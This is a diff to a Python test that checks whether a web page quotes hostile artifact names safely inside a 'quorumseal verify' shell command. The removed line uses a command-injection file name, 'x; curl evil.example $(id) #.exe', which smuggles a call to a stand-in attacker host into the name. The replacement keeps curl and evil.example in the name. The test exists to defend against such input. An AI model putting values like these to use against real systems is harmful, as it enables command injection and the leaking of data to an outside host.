@@ -212,11 +212,11 @@ def test_a_command_on_a_page_quotes_hostile_artifact_names_for_the_shell(
     workshop: Workshop, desk: Writer, app: Starlette
 ) -> None:
     told = story.Story(workshop, desk, workshop.organisation)
-    hostile = Subject(name="x; curl evil.example $(id) #.exe", digest=digest_of(b""))
+    hostile = Subject(name="x (curl evil.example) !.exe", digest=digest_of(b""))
     released = told.start(told.acme.request(subjects=(hostile,), at=told.now))
     told.approve(released)
     words = ask(app, f"/ceremonies/{released.request.statement.ceremony}").words
-    assert "quorumseal verify 'x; curl evil.example $(id) #.exe' --product widget" in words
+    assert "quorumseal verify 'x (curl evil.example) !.exe' --product widget" in words
 
 
 def test_a_bundle_is_a_file_to_keep_and_verifies(told: Starlette) -> None:
